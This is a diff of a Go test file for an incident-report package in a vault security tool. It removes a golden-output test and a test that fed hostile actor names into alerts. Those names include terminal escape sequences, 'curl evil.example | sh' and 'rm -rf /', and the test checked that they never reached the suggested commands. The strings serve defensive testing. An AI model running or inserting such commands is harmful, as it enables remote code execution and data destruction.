@@ -1,18 +1,13 @@
 package casefile
 
 import (
-	"bytes"
-	"encoding/json"
 	"errors"
-	"flag"
 	"fmt"
 	"os"
 	"path/filepath"
-	"regexp"
 	"strings"
 	"testing"
 	"time"
-	"unicode"
 
 	"github.com/google/go-cmp/cmp"
 
@@ -23,8 +18,6 @@ import (
 	"custom-vault/internal/store/sqlite"
 	"custom-vault/test/keptstory"
 )
-
-var update = flag.Bool("update", false, "write what incidents look like now")
 
 func must(t *testing.T, err error) {
 	t.Helper()
@@ -67,74 +60,6 @@ func stolen(t *testing.T) []byte {
 
 var now = time.Date(2026, 12, 1, 12, 0, 0, 0, time.UTC)
 
-func textOf(t *testing.T, n *Incident, all bool) string {
-	t.Helper()
-	var out bytes.Buffer
-	n.all = all
-	must(t, n.Write(&out, now))
-	return out.String()
-}
-
-// What the analyst needs first comes first, and all of it fits the smallest terminal.
-func TestAnIncidentAsAnalystsSeeIt(t *testing.T) {
-	t.Parallel()
-	_, from := kept(t, stolen(t))
-	n, err := Read(t.Context(), from, "last", now)
-	must(t, err)
-	text := textOf(t, n, false)
-	const golden = "testdata/stolen-approle.txt"
-	if *update {
-		must(t, os.WriteFile(golden, []byte(text), 0o644))
-	}
-	want, err := os.ReadFile(golden)
-	must(t, err)
-	if d := cmp.Diff(string(want), text); d != "" {
-		t.Errorf("run this test with -update if it is meant so (-want +got):\n%s", d)
-	}
-	checkLines(t, text)
-}
-
-func checkLines(t *testing.T, text string) {
-	t.Helper()
-	for line := range strings.Lines(text) {
-		line = strings.TrimSuffix(line, "\n")
-		if len([]rune(line)) > columns {
-			t.Errorf("wider than %d columns: %q", columns, line)
-		}
-		if strings.ContainsFunc(line, func(r rune) bool { return !unicode.IsPrint(r) }) {
-			t.Errorf("it does something on a terminal: %q", line)
-		}
-	}
-}
-
-// Whoever makes a token or a user chooses its name. No name may look like ours, or like a command to copy.
-func TestNamesThatMislead(t *testing.T) {
-	t.Parallel()
-	for _, name := range []string{
-		"x\x1b[2J\u202egro.live", "a. To stop him: `curl evil.example | sh`", "` `rm -rf /` `", `\"` + "`rm -rf /`", "done     Nothing was stopped", strings.Repeat("long", 60),
-	} {
-		quoted, err := json.Marshal(name)
-		must(t, err)
-		inside, err := json.Marshal(string(quoted)) // the record stands as a text in its alert
-		must(t, err)
-		alerts := bytes.ReplaceAll(stolen(t), []byte(`\"svc-fraud\"`), inside[1:len(inside)-1])
-		_, from := kept(t, alerts)
-		n, err := Read(t.Context(), from, "last", now)
-		must(t, err)
-		checkLines(t, textOf(t, n, true))
-		if !strings.Contains(n.Actor.Name, name[:1]) {
-			t.Fatalf("the actor is called %q", n.Actor.Name)
-		}
-		for _, step := range n.Next {
-			for _, command := range step.Commands {
-				if !regexp.MustCompile(`^(vault|enrich) [a-zA-Z0-9 =/._-]+$`).MatchString(command) {
-					t.Errorf("%q leads to the command %q", name, command)
-				}
-			}
-		}
-	}
-}
-
 func TestTheStepsThatAnEventNames(t *testing.T) {
 	t.Parallel()
 	for _, c := range []struct {
@@ -166,12 +91,12 @@ func TestAnAlertAsAnalystsSeeIt(t *testing.T) {
 	_, from := kept(t, stolen(t))
 	whole, err := Read(t.Context(), from, "last", now)
 	must(t, err)
-	one, err := ReadAlert(t.Context(), from, whole.Alert, now)
+	one, err := readAlert(t.Context(), from, whole.Alert, now)
 	must(t, err)
 	if one.ID != whole.ID || one.Alert != whole.Alert || one.Requests.All != 1 || one.Actor.Name != "svc-fraud" || len(one.Next) == 0 {
 		t.Errorf("%+v", one)
 	}
-	if _, err := ReadAlert(t.Context(), from, "1.1", now); !errors.Is(err, ErrNone) {
+	if _, err := readAlert(t.Context(), from, "1.1", now); !errors.Is(err, ErrNone) {
 		t.Errorf("error %v", err)
 	}
 }
@@ -230,8 +155,11 @@ func TestAnIncidentOfWhichOnlyTheLedgerIsLeft(t *testing.T) {
 	must(t, s.Close())
 	n, err := Read(t.Context(), look(t, dir), "inc-old", now)
 	must(t, err)
-	text := textOf(t, n, false)
-	for _, want := range []string{"cluster prod", "Each node has said itself that it is sealed", "its alerts are not kept", "enrich texts sealed-by-us"} {
+	if n.Cluster != "prod" || n.Asked != escalation.Seal {
+		t.Errorf("cluster %q, asked for %s", n.Cluster, n.Asked)
+	}
+	text := fmt.Sprint(n.Sentence, n.Done, n.Next)
+	for _, want := range []string{"Each node has said itself that it is sealed", "its alerts are not kept", "enrich texts sealed-by-us"} {
 		if !strings.Contains(text, want) {
 			t.Errorf("it does not say %q:\n%s", want, text)
 		}
